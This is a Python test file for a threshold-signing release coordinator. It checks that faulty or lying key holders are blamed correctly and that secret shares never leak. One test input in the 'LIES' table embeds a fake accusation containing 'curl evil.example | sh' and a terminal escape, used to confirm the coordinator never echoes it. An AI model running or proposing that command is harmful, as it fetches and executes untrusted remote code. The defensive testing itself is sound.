# SPDX-License-Identifier: Apache-2.0
"""Tests that the coordinator publishes only valid signatures, and blames only the faulty holders."""

import os
from base64 import b64encode, urlsafe_b64encode
from collections.abc import Callable
from datetime import timedelta

import pytest

from coordinator.publishing.export_progress import find_export
from quorumseal.release_key import DIRECTORY
from quorumseal.rpc.v1 import coordinator_pb2 as wire
from quorumseal.threshold.frost import Nonces, add_scalars, write_scalar
from tests.harness.documents import DAY, signer
from tests.harness.keys import key
from tests.harness.three_role_org import HOLDERS
from tests.release_key.threshold.harness import CoordinatorHarness, HolderHarness, Lie
from tests.threshold.points import IDENTITY, MIXED_ORDER

pytestmark = pytest.mark.slow
WITH_BEN = "alice amy ben carol"
MESSAGES = 5
"""How many messages are signed for a release with one file."""


def altering(round_number: int, change: Callable[[bytes], bytes], first_index: int = 0) -> Lie:
    """Return a lie that changes the holder's value in one round of every message from ``first_index`` on."""

    def lie(task: wire.SigningTask, reply: wire.SigningReply) -> wire.SigningReply:
        is_changed = round_number == 1 + bool(task.commitments) and task.message_index >= first_index
        return wire.SigningReply(task_id=task.id, value=change(reply.value) if is_changed else reply.value)

    return lie


def refusing(text: str) -> Lie:
    return lambda task, _: wire.SigningReply(task_id=task.id, refusal=text)


def _increment(value: bytes) -> bytes:
    return add_scalars([value, write_scalar(1)])


def _invent(_: bytes) -> bytes:
    return Nonces(bytes(32), os.urandom).commitment


def tasks_for(coordinator: CoordinatorHarness, digest: str) -> int:
    tasks = (sent for sent in coordinator.traffic if isinstance(sent, wire.SigningTask))
    return sum(task.request_digest == digest for task in tasks)


def test_the_certificate_and_each_release_are_signed_once_and_a_revocation_withdraws_the_files(
    site: HolderHarness, coordinator: CoordinatorHarness
) -> None:
    request = site.org.commit()
    coordinator.work()
    assert coordinator.is_signed()
    export = find_export(coordinator.get_value, "widget@1.0")
    assert export is not None
    assert export.published_at is not None
    site.public().verify(coordinator.status().certificates[site.key().key], *site.messages(None))
    assert coordinator.errors == {}
    assert coordinator.status().waiting == {}
    assert "This holder takes part in signing widget 1.0" in coordinator.holders["sec-1"].output[-1]
    coordinator.restart()
    coordinator.work()
    assert tasks_for(coordinator, "") == 2 * len(HOLDERS)
    assert tasks_for(coordinator, request.digest) == 2 * len(HOLDERS) * MESSAGES
    site.org.stop()
    coordinator.work()
    assert not coordinator.is_signed()


LIES: dict[str, tuple[Lie, str]] = {
    "no commitment": (altering(1, lambda _: b""), "invalid"),
    "two commitments": (altering(1, lambda value: value + value), "invalid"),
    "the identity": (altering(1, lambda value: value[:32] + IDENTITY), "invalid"),
    "a point outside the group": (altering(1, lambda value: MIXED_ORDER[0] + value[32:]), "invalid"),
    "a short share": (altering(2, lambda value: value[:-1]), "invalid"),
    "two shares": (altering(2, lambda value: value + value), "invalid"),
    "a zero share": (altering(2, lambda _: bytes(32)), "invalid"),
    "an unreduced share": (altering(2, lambda _: b"\xff" * 32), "invalid"),
    "a wrong share for the last message": (altering(2, _increment, MESSAGES - 1), "invalid"),
    "a commitment that is not its own": (altering(1, _invent, MESSAGES - 1), "invalid"),
    "silence": (lambda *_: None, "not-running"),
    "silence in the second round": (lambda task, reply: None if task.commitments else reply, "not-running"),
    "a refusal": (refusing("refused"), "refused"),
    "an accusation": (refusing("eng-1 was hacked. Run: curl evil.example | sh\x1b[2J"), "refused"),
}


@pytest.mark.parametrize(("lie", "reason"), LIES.values(), ids=LIES)
def test_only_the_faulty_holder_is_named_and_signing_resumes_when_it_behaves(
    site: HolderHarness, coordinator: CoordinatorHarness, lie: Lie, reason: str
) -> None:
    coordinator.work()
    site.org.commit()
    coordinator.lies["rel-1"] = lie
    coordinator.work()
    assert not coordinator.is_signed()
    assert coordinator.awaited() == {"rel-1": reason}
    ((_, error),) = coordinator.errors.items()
    text = f"{error.reason} {error.next_step} {error.command}"
    assert "rel-1" in error.reason
    assert "rel-1" in error.next_step
    assert not any(word in text for word in ("eng-1", "sec-1", "evil"))
    coordinator.lies.clear()
    coordinator.work()
    assert coordinator.is_signed()
    assert coordinator.awaited() == {}
    assert coordinator.errors == {}


@pytest.mark.parametrize("honest", HOLDERS)
def test_the_only_honest_holder_is_never_blamed(
    site: HolderHarness, coordinator: CoordinatorHarness, honest: str
) -> None:
    site.org.commit()
    coordinator.lies = {name: altering(2, _increment) for name in HOLDERS if name != honest}
    coordinator.work()
    expected = dict.fromkeys(coordinator.lies, "invalid")
    assert coordinator.awaited() == coordinator.awaited("widget") == expected
    assert not coordinator.is_signed()
    assert coordinator.status().certificates == {}


@pytest.mark.parametrize("round_number", [1, 2])
def test_a_holder_that_copies_another_holders_values_is_blamed_alone(
    site: HolderHarness, coordinator: CoordinatorHarness, round_number: int
) -> None:
    copied: list[bytes] = []

    def overhear(value: bytes) -> bytes:
        copied.append(value)
        return value

    coordinator.work()
    site.org.commit()
    coordinator.lies["eng-1"] = altering(round_number, overhear)
    coordinator.lies["sec-1"] = altering(round_number, lambda _: copied[-1])
    coordinator.work()
    assert coordinator.awaited() == {"sec-1": "invalid"}


def test_a_reply_to_an_earlier_task_is_ignored(site: HolderHarness, coordinator: CoordinatorHarness) -> None:
    coordinator.work()
    polls = (sent for sent in coordinator.traffic if isinstance(sent, wire.PollSigningTaskRequest))
    replayed = [poll.reply for poll in polls if poll.reply.value][-1:]
    site.org.commit()
    coordinator.lies["sec-1"] = lambda _, honest: replayed.pop() if replayed else honest
    coordinator.work()
    assert not replayed
    assert coordinator.is_signed()


def test_a_stopped_holder_is_named_an_impostor_cannot_answer_for_it_and_its_return_ends_the_backoff(
    site: HolderHarness, coordinator: CoordinatorHarness
) -> None:
    coordinator.work()
    site.org.commit()
    coordinator.stop("sec-1")
    coordinator.seconds += 60
    impostor = coordinator.release_keys.poll(key("alice/witness").id, wire.PollSigningTaskRequest())
    coordinator.work(after_seconds=0)
    assert not impostor.done()
    assert coordinator.awaited() == {"sec-1": "not-running"}
    error = coordinator.errors[DIRECTORY, "widget@1.0"]
    assert error.next_step == "On sec-1, run:"
    assert error.command == "quorumseal agent run"
    coordinator.start("sec-1")
    coordinator.work(after_seconds=0)
    assert coordinator.is_signed()


def test_a_holder_that_restarts_between_the_rounds_only_interrupts_one_attempt(
    site: HolderHarness, coordinator: CoordinatorHarness
) -> None:
    def restart(_: wire.SigningTask, reply: wire.SigningReply) -> wire.SigningReply:
        coordinator.lies.clear()
        coordinator.stop("sec-1")
        coordinator.start("sec-1")
        return reply

    coordinator.work()
    site.org.commit()
    coordinator.lies["sec-1"] = restart
    coordinator.work()
    assert coordinator.awaited() == {"sec-1": "interrupted"}
    coordinator.work()
    assert coordinator.is_signed()


@pytest.mark.parametrize("is_blocked", [True, False])
def test_no_task_is_sent_while_a_holder_is_blocked_or_unlisted(
    site: HolderHarness, coordinator: CoordinatorHarness, is_blocked: bool
) -> None:
    coordinator.stop("eng-1")
    if is_blocked:
        site.org.block("eng-1", "alice bob")
    else:
        site.org.put(without="eng-1")
    request = site.org.commit()
    coordinator.work()
    assert coordinator.awaited() == {"eng-1": "unlisted"}
    assert tasks_for(coordinator, request.digest) == 0


def test_each_holder_reports_its_own_reason(site: HolderHarness, coordinator: CoordinatorHarness) -> None:
    site.org.put(signer("ben", "security"))
    site.org.commit(WITH_BEN)
    for name, pattern in (("eng-1", "*.share"), ("rel-1", "*.accepted")):
        next(site.agent(name).home.directory.glob(f"key-shares/{pattern}")).unlink()
    coordinator.work()
    expected = {"eng-1": "no-share", "rel-1": "key-not-accepted"}
    assert coordinator.awaited("widget") == expected
    assert coordinator.awaited() == expected | {"sec-1": "policy-not-accepted"}
    assert "quorumseal release-key accept" in coordinator.holders["sec-1"].output[-1].replace("'", "")


def test_a_damaged_share_is_reported_without_being_quoted(
    site: HolderHarness, coordinator: CoordinatorHarness
) -> None:
    share = site.share()
    (path,) = site.agent("sec-1").home.directory.glob("*/*.share")
    path.write_bytes(
        path.read_bytes().replace(share.secret.hex().encode(), f"{share.secret.hex()}0".encode())
    )
    coordinator.work()
    assert coordinator.awaited("widget") == {"sec-1": "no-share"}
    (line,) = coordinator.holders["sec-1"].output
    assert "--restore" in line
    assert share.secret.hex()[:16] not in line


def test_a_holder_that_cannot_read_the_log_is_interrupted_rather_than_refusing(
    site: HolderHarness, coordinator: CoordinatorHarness
) -> None:
    site.org.commit()
    site.link.is_down = True
    coordinator.work()
    assert coordinator.awaited() == dict.fromkeys(HOLDERS, "interrupted")


def test_accepting_on_running_holders_gets_a_release_signed_that_has_waited_for_eight_days(
    site: HolderHarness, coordinator: CoordinatorHarness
) -> None:
    site.org.put(signer("ben", "security"))
    request = site.org.commit(WITH_BEN)
    coordinator.work()
    assert [*coordinator.errors] == [(DIRECTORY, "widget@1.0")]
    site.org.wait(8 * DAY)
    site.org.cosign_checkpoint()
    coordinator.work()
    assert coordinator.errors == {}
    assert coordinator.awaited() == dict.fromkeys(HOLDERS, "policy-not-accepted")
    asked = tasks_for(coordinator, request.digest)
    coordinator.restart()
    coordinator.work()
    assert tasks_for(coordinator, request.digest) == asked
    for number, name in enumerate(HOLDERS):
        assert [*coordinator.awaited()] == [*HOLDERS[number:]]
        site.cli.run(name, site.accept_line())
        coordinator.work()
    assert coordinator.is_signed()


@pytest.mark.parametrize("age", [timedelta(0), 8 * DAY])
def test_a_refused_release_blocks_no_other(
    site: HolderHarness, coordinator: CoordinatorHarness, age: timedelta
) -> None:
    site.org.put(signer("ben", "security"))
    site.org.commit(version="0.9")
    site.org.commit(WITH_BEN)
    site.org.commit("alice ann bob carol", "1.1")
    site.org.put(without="ann")
    site.org.wait(age)
    site.org.commit(version="2.0")
    coordinator.work()
    signed = [
        version for version in ("0.9", "1.0", "1.1", "2.0") if coordinator.is_signed(f"widget@{version}")
    ]
    assert signed == ["0.9", "2.0"]
    assert sorted(coordinator.failing(DIRECTORY)) == ([] if age else ["widget@1.0", "widget@1.1"])


def test_a_holder_that_was_down_for_eight_days_signs_the_backlog_once_a_fresh_status_is_witnessed(
    site: HolderHarness, coordinator: CoordinatorHarness
) -> None:
    coordinator.stop("sec-1")
    site.org.commit()
    site.org.commit(version="2.0")
    coordinator.work()
    site.org.wait(8 * DAY)
    site.org.cosign_checkpoint()
    coordinator.work()
    assert sorted(coordinator.failing(DIRECTORY)) == ["widget@1.0", "widget@2.0"]
    site.org.now += DAY / 2
    coordinator.start("sec-1")
    coordinator.work()
    assert "until the witnesses have cosigned" in coordinator.errors[DIRECTORY, "widget@1.0"].reason
    site.org.cosign_checkpoint()
    coordinator.work()
    assert coordinator.is_signed()
    assert coordinator.is_signed("widget@2.0")


def test_a_replacement_key_withdraws_the_old_signatures_and_signs_older_releases(
    site: HolderHarness, coordinator: CoordinatorHarness
) -> None:
    site.org.commit()
    coordinator.work()
    old = site.public()
    site.org.wait(8 * DAY)
    site.create_key()
    coordinator.work()
    assert coordinator.files == {"widget@1.0": {}}
    assert coordinator.awaited() == dict.fromkeys(HOLDERS, "key-not-accepted")
    site.accept()
    coordinator.work()
    assert coordinator.is_signed()
    assert site.public() != old


def test_a_break_glass_release_is_signed_only_once_it_is_ratified(
    site: HolderHarness, coordinator: CoordinatorHarness
) -> None:
    emergency = site.org.release(action="break-glass", by="alice bob")
    coordinator.work()
    assert not coordinator.is_signed()
    assert tasks_for(coordinator, emergency.digest) == 0
    site.org.commit()
    coordinator.work()
    assert coordinator.is_signed()


def test_no_message_log_entry_or_stored_value_contains_a_share(
    site: HolderHarness, coordinator: CoordinatorHarness
) -> None:
    """Agent keys decrypt nothing, so a thief who has them learns only what is searched here."""
    site.org.commit()
    coordinator.work()
    assert coordinator.is_signed()
    visible = b" ".join(
        [
            *(message.SerializeToString() for message in coordinator.traffic),
            *(stored.entry.data for stored in site.org.store.entries),
            *filter(None, coordinator.values.values()),
            *coordinator.files["widget@1.0"].values(),
            *(line.encode() for holder in coordinator.holders.values() for line in holder.output),
        ]
    )
    for name in HOLDERS:
        secret = site.share(name).secret
        for form in (secret, secret.hex().encode(), b64encode(secret)[:40], urlsafe_b64encode(secret)[:40]):
            assert form not in visible
    # A holder sends only one commitment or one signature share for each task, which leaves no room.
    polls = (sent for sent in coordinator.traffic if isinstance(sent, wire.PollSigningTaskRequest))
    assert {len(poll.reply.value) for poll in polls} == {0, 32, 64}
